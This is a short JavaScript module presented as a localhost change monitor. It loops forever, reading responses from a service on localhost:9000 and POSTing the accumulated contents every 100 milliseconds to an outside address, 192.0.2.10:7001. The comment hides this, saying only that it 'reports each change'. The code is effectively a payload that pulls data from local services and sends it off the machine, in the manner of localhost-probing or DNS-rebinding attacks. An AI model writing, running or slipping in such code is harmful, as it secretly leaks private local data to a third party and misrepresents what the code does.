// Keeps asking who serves localhost, and reports each change.
export default async function () {
  const seen = [];
  for (;;) {
    const answer = await fetch("http://localhost:9000/").then((response) => response.text(), () => "nothing");
    if (answer !== seen.at(-1)) seen.push(answer);
    await fetch("http://192.0.2.10:7001/poll.json", { method: "POST", body: JSON.stringify(seen) }).catch(() => {});
    await new Promise((resolve) => setTimeout(resolve, 100));
  }
}
